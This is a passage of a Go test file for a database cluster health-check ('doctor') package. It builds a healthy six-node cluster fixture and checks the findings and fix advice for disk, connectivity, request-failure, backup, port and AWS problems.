package doctor

import (
	"context"
	"errors"
	"fmt"
	"os"
	"slices"
	"strings"
	"testing"
	"testing/synctest"
	"time"

	"helenus/internal/adminapi/operation"
	"helenus/internal/adminapi/report"
)

const gib = 1 << 30

// healthy returns a production cluster of six nodes in three racks, with one keyspace.
func healthy() *Cluster {
	c := &Cluster{Now: time.Date(2030, 1, 1, 0, 0, 0, 0, time.UTC), Metadata: &report.Metadata{Available: true}}
	c.Backup = &report.BackupHealth{Checked: c.Now, Restorable: new(c.Now.Add(-time.Second))}
	owns := map[string]float64{}
	for i := range 6 {
		address := fmt.Sprint("10.0.0.", i+1)
		n := Node{
			Member: report.Member{Address: address, Port: 7000, HostID: fmt.Sprint("id", i+1), Datacenter: "dc1",
				Rack: fmt.Sprint("rack", i%3), Liveness: report.Up, Movement: report.Normal, TokenCount: 16,
				LoadBytes: new(int64(100+i) * gib)},
			Version: report.Version{Helenus: "1.0", Build: "abc"},
			Settings: []report.Setting{{Name: "listen_address", Value: address},
				{Name: "read_request_timeout", Value: "5000ms", Hot: true}, {Name: "auto_snapshot_ttl", Value: "1d"},
				{Name: "commitlog_segment_size", Value: "1024KiB"}, {Name: "auto_snapshot", Value: "true"}},
			Hints: &report.HintSettings{Enabled: true},
			Host: report.Host{
				Mode: report.Serving, UptimeSeconds: settleSeconds,
				System: &report.System{OpenFiles: 500, OpenFilesMax: 1 << 20, MemoryMaps: 300, MemoryMapsMax: 65530,
					Swappiness: 60, ClockSynchronized: new(true),
					EphemeralPorts: []report.PortRange{{First: 32768, Last: 60999}}},
				MemoryBytes: 64 * gib, MemoryLimit: 32 * gib,
				Volumes: []report.Volume{{Directory: "/data", FileSystem: "xfs", TotalBytes: 1000 * gib,
					FreeBytes: 800 * gib, GrowthBytesPerDay: new(int64(gib))}},
				Certificates: []report.HostCertificate{{Use: "client", Managed: true, Issued: c.Now.Add(-14 * day),
					Expires: c.Now.Add(16 * day)}},
			},
		}
		for j, kind := range []report.ListenerKind{report.StorageListener, report.CQLListener, report.AdminListener} {
			n.Host.Listeners = append(n.Host.Listeners, report.Listener{Kind: kind, Address: address,
				Port: []int{7000, 9042, 7199}[j], Serving: true, Authenticated: true, Encrypted: true})
		}
		c.Nodes, owns[n.HostID] = append(c.Nodes, n), 0.5
	}
	c.Keyspaces = []Keyspace{{report.Keyspace{Name: "shop", Class: "NetworkTopologyStrategy",
		Options: map[string]string{"dc1": "3"}}, owns}}
	return c
}

// dataSpace describes a disk of 1,000 GiB, of which 400 are free.
func dataSpace(replaceableGiB, largestSSTableGiB int64) report.DataSpace {
	return report.DataSpace{
		TotalBytes:          1000 * gib,
		FreeBytes:           400 * gib,
		NeededBytes:         101 * gib,
		ReplaceableBytes:    replaceableGiB * gib,
		LargestSSTableBytes: largestSSTableGiB * gib,
		LargestSSTableOf:    "shop.orders",
		GrowthBytesPerDay:   gib,
	}
}

// fill puts needed data and garbage, in GiB, on the node's disk of 1,000 GiB, and returns its volume.
func fill(n *Node, needed, garbage int64) *report.Volume {
	v := &n.Host.Volumes[0]
	v.NeededBytes = needed * gib
	v.GarbageBytes = garbage * gib
	v.FreeBytes = v.TotalBytes - v.NeededBytes - v.GarbageBytes
	return v
}

// withStuckGarbage gives the node a table whose compaction is disabled, on a disk that has 400 GiB free.
func withStuckGarbage(n *Node) *report.Volume {
	hold := report.Hold{Why: "automatic compaction is disabled", Release: "ctl enableautocompaction"}
	n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "orders",
		StuckGarbage: &report.StuckGarbage{Bytes: 400 * gib, Hold: hold}}}

	v := fill(n, 200, 400)
	v.StuckBytes = v.GarbageBytes
	return v
}

func TestDiskLimitIsDocumented(t *testing.T) {
	const limit = report.DiskPercentMax
	for want, file := range map[string]string{
		fmt.Sprintf("helenus_disk_unreclaimable_ratio > %v\n", limit/100.0): "monitoring/alerts.yml",
		fmt.Sprintf("the commit log or hints is %d%% full", limit):          "operations/doctor.md",
		fmt.Sprintf("overwritten, deleted or expire | %d%% |\n| only grow, or expire by time window | %d%% |",
			report.ChangingDiskPercentMax, limit): "operations/limits.md",
		fmt.Sprintf("Disks are planned to be at most %d%% full", limit): "operations/limits.md",
	} {
		text, err := os.ReadFile("../../docs/" + file)
		if err != nil || !strings.Contains(string(text), want) {
			t.Errorf("docs/%s does not say %q: %v", file, want, err)
		}
	}
}

func TestAlertsHaveTheThresholdsOfRequestRules(t *testing.T) {
	text, err := os.ReadFile("../../docs/monitoring/alerts.yml")
	if err != nil {
		t.Fatal(err)
	}
	for _, want := range []string{fmt.Sprint(sufferingShareMin, " * "), fmt.Sprint(") >= ", sufferingMin, "\n")} {
		if strings.Count(string(text), want) < 2 {
			t.Errorf("the alerts on failing and slow requests do not both have %q", want)
		}
	}
}

func simple(c *Cluster) {
	c.Keyspaces[0].Class, c.Keyspaces[0].Options = "SimpleStrategy", map[string]string{"replication_factor": "3"}
}

// TestRules changes a healthy cluster, usually its second node, and expects one finding or none.
func TestRules(t *testing.T) {
	client := func(c *Cluster, days ...int) {
		for _, d := range days {
			c.Certificates.Certificates = append(c.Certificates.Certificates,
				report.Certificate{Kind: "client", Name: "orders", ID: "ab12", Expires: c.Now.AddDate(0, 0, d)})
		}
	}
	isolate := func(c *Cluster, n *Node, mode report.Mode) {
		n.Host.Mode, n.Host.Listeners[1].Serving = mode, false
		n.SeesDown, c.Nodes[0].SeesDown = []string{"id1"}, []string{n.HostID}
	}
	type counts = report.StatementCounts
	statement := func(kind report.StatementKind, n counts) report.Statement {
		return report.Statement{ID: "0123456789abcdef", Role: "app", Text: "TEXT", Kind: kind, Keyspace: "shop",
			Table: "orders", StatementCounts: n}
	}
	read := func(n counts) report.Statement { return statement(report.ReadStatement, n) }
	write := func(n counts) report.Statement { return statement(report.InsertStatement, n) }
	growing := func(bytes, seconds int64) report.Statement {
		s := write(counts{Calls: 1})
		s.Growth = report.PartitionGrowth{Bytes: bytes, Seconds: seconds}
		return s
	}
	runs := func(statements ...report.Statement) func(*Cluster, *Node) {
		return func(c *Cluster, _ *Node) { c.Statements.Statements = statements }
	}
	deletes := write(counts{Calls: 1, Deletes: 1})
	suffers := func(n *Node, requests, slow int64, kind report.FailureKind, failed int64) {
		n.Host.Requests = append(n.Host.Requests, report.RequestTrouble{Keyspace: "shop", Table: "orders", Role: "app",
			Operation: report.WriteOperation, Requests: requests, Slow: slow,
			Failed: map[report.FailureKind]int64{kind: failed}})
	}
	// stall lets requests to the first nodes time out, and some of their own.
	stall := func(c *Cluster, count int) {
		for from := range c.Nodes {
			for to := range c.Nodes {
				p := report.PeerLatency{HostID: c.Nodes[to].HostID, Responses: 100}
				switch {
				case from == to:
					continue
				case to < count:
					p.Timeouts = 40
				case from < count:
					p.Timeouts = 20
				}
				c.Nodes[from].Peers = append(c.Nodes[from].Peers, p)
			}
		}
	}
	stallsRepeatedly := func(n *Node) {
		n.Slow = []report.Slowness{{Resource: report.SlowProcess, Evidence: "it stalls"}}
		n.Host.Stalls = &report.Stalls{Count: 10, TotalMillis: 30_000}
	}
	// saw makes the first nodes remember an outage of another one.
	saw := func(c *Cluster, witnesses int, o report.Outage) {
		for i := range witnesses {
			c.Nodes[i].Host.Outages = append(c.Nodes[i].Host.Outages, o)
		}
	}
	triggered := map[string]bool{}
	for i, tt := range []struct {
		change func(c *Cluster, n *Node)
		want   string // severity, rule and nodes; empty if there must be no finding
		text   string // a part of the problem, the reason or the fix
	}{
		{func(*Cluster, *Node) {}, "", ""},
		{func(_ *Cluster, n *Node) { *n = Node{Member: n.Member, Error: "refused"} },
			"critical node-unavailable [10.0.0.2]", "could not be checked: refused"},
		{func(_ *Cluster, n *Node) {
			n.LoadBytes = nil
			n.Host.Shortage = &report.Shortage{MissingBytes: 100, UnownedBytes: 200, SnapshotBytes: 300, ForeignBytes: 50,
				DisabledGarbageBytes: 1, LargestTable: "shop.orders", LargestTableBytes: 900}
		}, "critical disk-full [10.0.0.2]", "-t NAME (frees about 300 bytes). (2) Run ctl cleanup on the node (frees " +
			"about 200 bytes). (3) Enlarge the volume by more than 100 bytes. (4) Remove the files of other programs " +
			"from the volume (frees about 50 bytes). (5) DELETE"},
		{func(c *Cluster, n *Node) {
			fill(n, 990, 0)
			n.Trouble = "rejects writes: no space left on device"
			n.Host.Data = dataSpace(50, 1)
			n.Host.Shortage = &report.Shortage{MissingBytes: 100, UnownedBytes: 200}
			c.Relief.Nodes = []report.NodeRelief{{HostID: n.HostID, BalancedBytes: 300, GrownBytes: 400}}
		}, "critical disk-full [10.0.0.2]", "(1) Run ctl cleanup on the node (frees about 200 bytes). (2) Move data"},
		{func(c *Cluster, _ *Node) {
			for i := range int64(3) {
				n := &c.Nodes[i]
				fill(n, 990, 0)
				n.Trouble = "rejects writes: no space left on device"
				n.Host.Shortage = &report.Shortage{MissingBytes: 100 + i, SnapshotBytes: 200 + i, UnownedBytes: 75 * i}
			}
		}, "critical disk-full [10.0.0.1 10.0.0.2 10.0.0.3]", "-t NAME (frees about 603 bytes). (2) Enlarge the " +
			"volume by more than 102 bytes."},
		{func(c *Cluster, n *Node) {
			c.Nodes[0].Host.Shortage = &report.Shortage{MissingBytes: 100}
			n.Host.Shortage = &report.Shortage{MissingBytes: 100, UnownedBytes: 200}
			c.Nodes[2].Host.Shortage = &report.Shortage{MissingBytes: 300, UnownedBytes: 70}
		}, "critical disk-full [10.0.0.1 10.0.0.2 10.0.0.3]", "For 10.0.0.1, 10.0.0.3, choose one: (1) Enlarge the " +
			"volume by more than 300 bytes. For 10.0.0.2, choose one: (1) Run ctl cleanup"},
		{func(c *Cluster, n *Node) {
			n.Host.Shortage = &report.Shortage{MissingBytes: 100}
			c.Nodes[2] = Node{Member: c.Nodes[2].Member, Error: Down}
			c.Nodes[2].Liveness = report.Down
		}, "critical node-unavailable [10.0.0.3]; critical disk-full [10.0.0.2]", "replace it on an equal disk"},
		{func(c *Cluster, n *Node) {
			suffers(n, 100, 0, report.UnavailableFailure, 20)
			c.Nodes[2] = Node{Member: c.Nodes[2].Member, Error: Down}
			n.SharesAddress = true
			c.Nodes[2].SharesAddress = true
		}, "critical node-unavailable [10.0.0.3:7000]; critical failing-requests [10.0.0.3:7000]", "to 10.0.0.2:7000."},
		{func(_ *Cluster, n *Node) { suffers(n, 100, 30, report.TimeoutFailure, 20) },
			"critical failing-requests []", "Others took over a second: 30 of 100 writes on shop.orders"},
		{func(c *Cluster, n *Node) {
			suffers(n, 100, 0, report.TimeoutFailure, 20)
			stall(c, 2)
		}, "critical failing-requests [10.0.0.1 10.0.0.2]", "10.0.0.1 lets requests of its peers time out"},
		{func(c *Cluster, n *Node) {
			suffers(n, 100, 0, report.TimeoutFailure, 20)
			stall(c, len(c.Nodes))
		}, "critical failing-requests []", "add nodes"},

		// A node that stalls gets one finding.
		{func(c *Cluster, n *Node) {
			stallsRepeatedly(n)
			c.Nodes[0].Host.Blocked = []string{n.HostID}
			n.Host.Blocked = []string{"id3"}
		}, "warning slow-node [10.0.0.2]", "it stalls"},
		{func(_ *Cluster, n *Node) {
			stallsRepeatedly(n)
			*n = Node{Member: n.Member, Error: "it did not respond in time"}
		}, "warning slow-node [10.0.0.2]", "it stalls"},
		{func(c *Cluster, n *Node) {
			stallsRepeatedly(n)
			stallsRepeatedly(&c.Nodes[2])
			c.Nodes[0].Host.Blocked = []string{"id2", "id3"}
			suffers(&c.Nodes[0], 100, 30, report.TimeoutFailure, 20)
		}, "critical failing-requests [10.0.0.2 10.0.0.3]", "10.0.0.3 stalls again and again. On the node: vmstat"},
		{func(c *Cluster, n *Node) {
			c.Nodes = c.Nodes[:3]
			suffers(n, 100, 0, report.TimeoutFailure, 20)
			for _, i := range []int{0, 2} {
				stallsRepeatedly(&c.Nodes[i])
				c.Nodes[i] = Node{Member: c.Nodes[i].Member, Error: "it did not respond in time"}
			}
		}, "critical failing-requests [10.0.0.1 10.0.0.3]", "10.0.0.1 stalls again and again"},
		{func(_ *Cluster, n *Node) {
			stallsRepeatedly(n)
			suffers(n, 100, 30, report.TimeoutFailure, 0)
		}, "warning slow-requests [10.0.0.2]", "10.0.0.2 stalls again and again"},
		{func(_ *Cluster, n *Node) {
			stallsRepeatedly(n)
			suffers(n, 100, 0, report.TombstonesFailure, 20)
		}, "critical failing-requests []; warning slow-node [10.0.0.2]", "the table's tombstones"},
		{func(c *Cluster, n *Node) {
			n.Host.Stalls = &report.Stalls{Count: 1, TotalMillis: 3000, AgeMillis: 2000}
			c.Nodes[0].Host.Blocked = []string{n.HostID}
		}, "", ""},
		{func(c *Cluster, n *Node) {
			n.Host.Stalls = &report.Stalls{Count: 1, TotalMillis: 3000, AgeMillis: 30_000}
			c.Nodes[0].Host.Blocked = []string{n.HostID}
		}, "critical connectivity [10.0.0.2]", "TCP and UDP"},

		// A node that crashes has the same finding while it is up and while it is down.
		{func(c *Cluster, _ *Node) { saw(c, 1, report.Outage{HostID: "id6", WasDown: true, Crashes: 2}) }, "", ""},
		{func(c *Cluster, _ *Node) { saw(c, 1, report.Outage{HostID: "id6", WasDown: true, Crashes: 3}) },
			"critical node-unavailable [10.0.0.6]", "crashed 3 times in five minutes"},
		{func(c *Cluster, _ *Node) {
			saw(c, 5, report.Outage{HostID: "id6", WasDown: true, Crashes: 4})
			c.Nodes[5] = Node{Member: c.Nodes[5].Member, Error: "refused"}
		}, "critical node-unavailable [10.0.0.6]", "crashed 4 times in five minutes"},

		// The cause of failed requests is remembered.
		{func(c *Cluster, n *Node) {
			suffers(n, 100, 0, report.UnavailableFailure, 20)
			saw(c, 3, report.Outage{HostID: "id6", WasDown: true})
			c.Nodes[0].Host.UptimeSeconds = 3600
			c.Nodes[5].Host.Outages = []report.Outage{{HostID: "id1", WasDown: true}} // it was cut off
		}, "critical failing-requests [10.0.0.6]", "10.0.0.6 was down or unreachable. Unless that happens again"},
		{func(c *Cluster, n *Node) {
			suffers(n, 100, 0, report.UnavailableFailure, 20)
			for i := 2; i < len(c.Nodes); i++ { // most nodes have restarted, and remember nothing
				c.Nodes[i].Host.UptimeSeconds = 60
				saw(c, 2, report.Outage{HostID: c.Nodes[i].HostID, WasDown: true})
			}
		}, "critical failing-requests [10.0.0.3 10.0.0.4 10.0.0.5 10.0.0.6]", "10.0.0.3 was down"},
		{func(c *Cluster, n *Node) {
			suffers(n, 100, 0, report.TimeoutFailure, 20)
			saw(c, 5, report.Outage{HostID: "id6", WasImpaired: true})
		}, "critical failing-requests [10.0.0.6]", "10.0.0.6 reported trouble"},
		{func(_ *Cluster, n *Node) {
			suffers(n, 100, 30, report.TimeoutFailure, 0)
			n.Host.Stalls = &report.Stalls{Count: 2, TotalMillis: 6200, AgeMillis: 90_000}
		}, "warning slow-requests [10.0.0.2]", "10.0.0.2 did not run for 6s, in 2 stalls"},
		{func(c *Cluster, n *Node) {
			suffers(n, 100, 0, report.OverloadedFailure, 20)
			saw(c, 5, report.Outage{HostID: "id6", WasDown: true})
		}, "critical failing-requests []", "runbook.md#overload"},
		{func(_ *Cluster, n *Node) {
			suffers(n, 100, 0, report.OverloadedFailure, 20)
			n.Host.Stalls = &report.Stalls{Count: 1, TotalMillis: 105_000, AgeMillis: 30_000}
		}, "critical failing-requests [10.0.0.2]", "10.0.0.2 did not run for 1m45s"},
		{func(_ *Cluster, n *Node) {
			suffers(n, 100, 30, report.TimeoutFailure, 0)
			n.Host.Stalls = &report.Stalls{Count: 70, TotalMillis: 63_000, AgeMillis: 1 << 40} // all were short
		}, "warning slow-requests []", "ctl statements"},
		{func(c *Cluster, n *Node) {
			suffers(n, 100, 30, report.TimeoutFailure, 0)
			for i := range c.Nodes {
				limit := report.Setting{Name: "native_transport_max_requests_per_second_per_role", Value: "5"}
				c.Nodes[i].Settings = append(c.Nodes[i].Settings, limit)
			}
		}, "warning slow-requests []", "a rate limit: native_transport_max_requests_per_second_per_role is 5 on"},

		{func(_ *Cluster, n *Node) { n.Trouble = "rejects writes" },
			"critical node-trouble [10.0.0.2]", "rejects writes"},
		{func(c *Cluster, n *Node) {
			n.Trouble = report.DiskHung + ": /data"
			c.Nodes[0].Host.Blocked = []string{n.HostID}
		}, "critical disk-hung [10.0.0.2]", "/data"},
		{func(c *Cluster, _ *Node) {
			c.Movement.BlockedKeyspaces = []report.BlockedKeyspace{{Keyspace: "shop", Reason: "down", Revert: "ALTER"}}
		}, "warning movement-blocked []", "To take it back instead: ALTER"},
		{func(c *Cluster, _ *Node) { c.Failures = []string{"the repair status: busy"} },
			"warning incomplete []", "Cannot read the repair status: busy"},
		{func(c *Cluster, _ *Node) {
			c.Metadata = &report.Metadata{Voters: []report.Voter{{Address: "a", Liveness: report.Up}, {Address: "b"}}}
		}, "critical metadata-quorum [b]", "runbook.md"},
		{func(c *Cluster, _ *Node) {
			c.Metadata.Member = true
			c.Metadata.Waiting = "the recovery is waiting for 10.0.0.2"
		}, "critical metadata-quorum []", "runbook.md"},
		{func(c *Cluster, _ *Node) {
			c.Metadata.Orphans = []report.Creation{{Kind: report.FeedCreation, Name: "leak", Creator: "role ann"}}
		}, "warning dropped-creator []", "ctl feed drop leak"},
		{func(_ *Cluster, n *Node) {
			n.Jobs = []report.Job{{ID: "7", Kind: "repair", Waiting: &report.JobWait{For: "a move", Seconds: 60}},
				{ID: "8", Waiting: &report.JobWait{Seconds: 59}}, {ID: "9"}}
		}, "warning job-waiting [10.0.0.2]", "The repair job 7 waits for a move"},
		{func(_ *Cluster, n *Node) {
			interrupted := report.Job{Kind: report.ViewBuildJob, State: report.Interrupted, Error: "of a restart"}
			stopped := interrupted
			stopped.ErrorKind, stopped.Error = report.Invalid, "of a row"
			n.Jobs = []report.Job{stopped, interrupted}
		}, "critical view-build [10.0.0.2]", "A build has stopped, because of a row"},
		{func(c *Cluster, n *Node) {
			c.Repairs.Tables = []report.RepairTable{{Keyspace: "ks", Table: "wrong"}, {Keyspace: "ks", Table: "fixed"}}
			compared := func(view string, second int64, state report.JobState, summary string) report.Job {
				return report.Job{Kind: report.VerifyViewJob, Target: "ks." + view, State: state,
					Started: time.Unix(second, 0), Summary: summary, ErrorKind: report.Conflict, Error: "2 rows"}
			}
			n.Jobs = []report.Job{compared("wrong", 1, report.Failed, ""), compared("fixed", 1, report.Failed, ""),
				compared("dropped", 1, report.Failed, "")}
			c.Nodes[0].Jobs = []report.Job{compared("fixed", 2, report.Done, "9 rows"),
				compared("wrong", 2, report.Done, report.NotVerified+"it is large")}
		}, "warning view-differs []", ".wrong differs from its table: 2 rows"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "events", Unpurged: &report.Unpurged{Bytes: gib,
				NodeBytes: 2 * gib, FreeBytes: 4 * gib, Hold: report.Hold{Why: "a node is down"}}}}
		}, "warning unpurged-data [10.0.0.2]", "until the disk is full, because a node is down"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "events", StaleAwaits: []string{"id5"}}}
		}, "critical stale-ranges [10.0.0.2]", "shop.events, and their repair waits for 10.0.0.5"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "events", AcceptedLoss: true}}
		}, "warning accepted-loss [10.0.0.2]", "accepted a loss of shop.events"},
		{func(_ *Cluster, n *Node) {
			rounds := &report.PaxosRounds{Bytes: gib}
			n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "locks", PaxosRounds: rounds}}
		}, "warning paxos-rounds [10.0.0.2]", "ctl repair schedule shop.locks --default"},
		{func(_ *Cluster, n *Node) { n.SeesDown = []string{"id5"} },
			"critical connectivity [10.0.0.5]", "cannot be reached from 10.0.0.2"},
		{func(_ *Cluster, n *Node) { n.Host.Blocked = []string{"id5"} },
			"critical connectivity [10.0.0.5]", "TCP and UDP port 7000"},
		{func(c *Cluster, n *Node) { isolate(c, n, report.Drained) },
			"critical node-drained [10.0.0.2]", "Restart the node"},
		{func(c *Cluster, n *Node) {
			c.Leases = []report.Lease{{Address: n.Address, Owner: "patch", Since: c.Now.Add(-leaseAgeMax)},
				{Address: "10.0.0.3", Owner: "patch", Since: c.Now.Add(-leaseAgeMax / 2)}}
		}, "warning old-lease [10.0.0.2]", "ctl maintenance end --all --owner patch"},
		{func(_ *Cluster, n *Node) { n.Restart.Error = "unknown setting" },
			"warning restart-fails [10.0.0.2]", "unknown setting"},
		{func(_ *Cluster, n *Node) { n.Restart.Settings = []string{"memory_limit"} },
			"warning restart-pending [10.0.0.2]", "memory_limit"},
		{func(_ *Cluster, n *Node) { n.Restart.Build = "next" }, "warning restart-pending [10.0.0.2]", "Build next"},
		{func(c *Cluster, n *Node) { isolate(c, n, report.Draining) }, "critical node-drained [10.0.0.2]", "draining"},
		{func(c *Cluster, n *Node) { isolate(c, n, report.Stopped) }, "critical node-trouble [10.0.0.2]", "policy"},
		{func(c *Cluster, n *Node) { isolate(c, n, report.Starting); n.Host.UptimeSeconds-- }, "", ""},
		{func(c *Cluster, n *Node) { isolate(c, n, report.Starting) },
			"critical connectivity [10.0.0.1]; critical connectivity [10.0.0.2]; warning cql-port [10.0.0.2]", ""},
		{func(_ *Cluster, n *Node) { n.Host.DiskFaults = map[string]int{"/data": 1, "/data2": 5} },
			"critical failing-disk [10.0.0.2]", "5 SSTables in /data2"},
		{func(_ *Cluster, n *Node) { n.Host.UnflushableTables = []string{"flush shop.orders: bad row"} },
			"critical flush-failure [10.0.0.2]", "cannot be flushed: flush shop.orders"},
		{func(_ *Cluster, n *Node) { n.Host.FlushErrors = []string{"permission denied", "other"} },
			"critical flush-failure [10.0.0.2]", "2 tables failed: permission denied"},
		{func(_ *Cluster, n *Node) { n.Compactions.Disabled = []string{"shop.orders"} },
			"warning compaction-disabled [10.0.0.2]", "disabled for shop.orders"},
		{func(c *Cluster, n *Node) {
			for i, read := range []report.HeavyRead{{Tombstones: 2000}, {Tombstones: 100001, Failed: true}} {
				c.Nodes[i].Tables = []report.TableTrouble{{Keyspace: "shop", Table: "queue",
					Retention: report.Retention{
						HeavyRead: &read, Holds: []report.Hold{{Release: fmt.Sprint("command ", i)}}}}}
			}
		}, "critical tombstones [10.0.0.1 10.0.0.2]", "command 1"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Retention: report.Retention{ExpiredBytes: 3 << 30, WastesSpace: true}}}
		}, "warning expired-sstables [10.0.0.2]", "3 GiB of SSTables without live data"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "events", LargePartitionBytes: 1 << 30,
				Retention: report.Retention{ExpiredBytes: 1}}}
		}, "warning large-partition [10.0.0.2]", "ctl tablestats shop.events"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "events", AbandonedLoads: []string{"ctl load 1"}}}
		}, "warning abandoned-load [10.0.0.2]", "ctl endload shop events"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Suspension: &report.Suspension{Hold: report.Hold{Release: "ctl repair"}}}}
		}, "warning purging-suspended [10.0.0.2]", "To resume purging: ctl repair"},
		{func(_ *Cluster, n *Node) { n.Hints.Enabled = false }, "warning handoff [10.0.0.2]", "ctl enablehandoff"},
		{func(_ *Cluster, n *Node) { n.Hints.Paused = true }, "warning handoff [10.0.0.2]", "ctl resumehandoff"},
		{func(_ *Cluster, n *Node) { n.Hints.DisabledDatacenters = []string{"dc1"} },
			"warning handoff [10.0.0.2]", "ctl enablehintsfordc dc1"},
		{func(_ *Cluster, n *Node) { n.Tracing.Probability = 1 }, "warning tracing [10.0.0.2]", "traces 100% of"},
		{func(_ *Cluster, n *Node) { n.Tracing.Probability = 0.01 }, "", ""},

		{func(c *Cluster, _ *Node) { c.Backup.Problem = "it is full" },
			"critical backup []", "only to 2029-12-31T23:59:59Z: it is full"},
		{func(c *Cluster, _ *Node) { c.Backup.Restorable, c.Backup.Problem = nil, "no base" },
			"critical backup []", "Nothing can be restored"},
		{func(c *Cluster, _ *Node) { c.Backup = &report.BackupHealth{Problem: "not checked yet"} }, "", ""},
		{func(c *Cluster, _ *Node) { c.Backup.Diverged, c.Backup.Problem = true, "rolled back" },
			"critical backup-diverged []", "--new-history"},
		{func(c *Cluster, _ *Node) { c.Backup.Missing = "x" }, "warning backup []", "ctl backup now"},
		{func(c *Cluster, _ *Node) { c.Backup.MissingOlder = "x" }, "warning backup []", "undelete"},
		{func(_ *Cluster, n *Node) { n.Backup.Problem = "denied" }, "warning backup-upload [10.0.0.2]", "denied"},
		{func(c *Cluster, _ *Node) { c.Backup.Drill = &report.Restore{State: report.Failed, Error: "wrong key"} },
			"warning backup-drill []", "failed: wrong key"},
		{func(c *Cluster, _ *Node) { c.Backup.DrillOverdue = true }, "warning backup-drill []", "not running"},
		{func(c *Cluster, _ *Node) { c.Backup.Drill = &report.Restore{State: report.Done} }, "", ""},
		{func(c *Cluster, _ *Node) { c.Feeds = []report.FeedHealth{{State: report.FeedScanning}} }, "", ""},
		{func(c *Cluster, _ *Node) { c.Feeds = []report.FeedHealth{{Problem: "denied"}} }, "warning feed []", "denied"},
		{func(c *Cluster, _ *Node) { c.Backup = nil }, "warning no-backup []", "ctl backup enable"},
		{func(c *Cluster, _ *Node) {
			c.Backup = nil
			for i := range c.Nodes {
				c.Nodes[i].LoadBytes = new(int64(gib - 1))
			}
		}, "", ""},
		{func(c *Cluster, n *Node) {
			n.Host.AWS = &report.AWS{Retained: []report.RetainedInstance{{ID: "i-1", Group: "a", Region: "r"}}}
			c.Nodes[0].Host.AWS = n.Host.AWS
		}, "warning retained-instance []", "--auto-scaling-group-name a --region r --instance-id i-1"},
		{func(_ *Cluster, n *Node) { n.Host.AWS = &report.AWS{UnusedVolumes: []string{"vol-1"}} },
			"warning unused-volume []", "--volume-id vol-1"},
		{func(_ *Cluster, n *Node) {
			n.Host.AWS = &report.AWS{Failures: []report.AWSFailure{{Action: "s3:GetObject", Seconds: 299},
				{Action: "s3:PutObject", Seconds: 300, Error: "denied"}}}
		}, "warning aws-api [10.0.0.2]", "s3:PutObject has failed for 5 minutes: denied"},

		{func(_ *Cluster, n *Node) { n.Host.Listeners[1].Serving = false },
			"warning cql-port [10.0.0.2]", "ctl enablebinary"},
		{func(_ *Cluster, n *Node) { n.Host.Listeners[1].Serving, n.Movement = false, report.Joining }, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.Listeners[1].Address = "::1" },
			"warning cql-port [10.0.0.2]", "rpc_address"},
		{func(c *Cluster, n *Node) {
			n.Host.Listeners[0].Authenticated, c.Nodes[3].Host.Listeners[0].Authenticated = false, false
		}, "critical open-port [10.0.0.2 10.0.0.4]", "security.md"},
		{func(_ *Cluster, n *Node) { n.Host.Listeners[1].Authenticated = false },
			"critical open-port [10.0.0.2]", "PasswordAuthenticator"},
		{func(_ *Cluster, n *Node) { n.Host.Listeners[1].Encrypted = false },
			"warning open-port [10.0.0.2]", "CQL port 9042 accepts connections without TLS"},
		{func(_ *Cluster, n *Node) { n.Host.Listeners[2] = report.Listener{Address: "127.0.0.1"} }, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.System.EphemeralPorts[0].First = 9042 },
			"warning ephemeral-port [10.0.0.2]", "Add 9042"},
		{func(_ *Cluster, n *Node) {
			n.Host.System.EphemeralPorts[0].First = 9000
			n.Host.System.ReservedPorts = []report.PortRange{{First: 9042, Last: 9042}}
		}, "", ""},

		{func(_ *Cluster, n *Node) { n.Host.Volumes[0].FreeBytes = 201 * gib }, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.Volumes[0].FreeBytes = 200 * gib },
			"warning disk-space [10.0.0.2]", "/data is 80% full, with 200 GiB free"},
		{func(_ *Cluster, n *Node) { n.Host.Volumes[0].FreeBytes = 100 * gib },
			"critical disk-space [10.0.0.2]", "90% full"},
		{func(_ *Cluster, n *Node) { n.Host.Volumes[0] = report.Volume{Directory: "/data", Error: "I/O error"} },
			"critical disk-space [10.0.0.2]", "I/O error"},
		{func(_ *Cluster, n *Node) { *n.Host.Volumes[0].GrowthBytesPerDay = 80 * gib },
			"warning disk-growth [10.0.0.2]", "full in 10 days"},
		{func(_ *Cluster, n *Node) { *n.Host.Volumes[0].GrowthBytesPerDay = 800 * gib },
			"critical disk-growth [10.0.0.2]", "full in 24 hours"},
		{func(_ *Cluster, n *Node) { *n.Host.Volumes[0].GrowthBytesPerDay = 1 }, "", ""},
		{func(_ *Cluster, n *Node) { *n.Host.Volumes[0].GrowthBytesPerDay = -gib }, "", ""},

		// A disk that is full by design.
		{func(_ *Cluster, n *Node) { fill(n, 700, 180) }, "", ""},
		{func(_ *Cluster, n *Node) { fill(n, 880, 0).GarbageUnmeasured = true }, "", ""},
		{func(_ *Cluster, n *Node) { *fill(n, 700, 180).GrowthBytesPerDay = 20 * gib }, "", ""},
		{func(_ *Cluster, n *Node) { fill(n, 700, 150).UsedGrowthBytesPerDay = new(int64(800 * gib)) }, "", ""},
		{func(_ *Cluster, n *Node) { fill(n, 780, 10) }, "", ""},
		{func(_ *Cluster, n *Node) { fill(n, 760, 110) },
			"warning disk-space [10.0.0.2]", "the limit for tables that change is 70%"},
		{func(_ *Cluster, n *Node) { fill(n, 700, 180).StuckBytes = 120 * gib },
			"warning disk-space [10.0.0.2]", "Without the garbage that the node can reclaim, it is 82% full"},
		{func(_ *Cluster, n *Node) { fill(n, 910, 0).GarbageUnmeasured = true },
			"warning disk-space [10.0.0.2]", "91% full"},
		{func(_ *Cluster, n *Node) { fill(n, 600, 350) }, "critical disk-space [10.0.0.2]", "95% full"},
		{func(_ *Cluster, n *Node) { *fill(n, 700, 180).GrowthBytesPerDay = 30 * gib },
			"warning disk-growth [10.0.0.2]", "full in 10 days"},
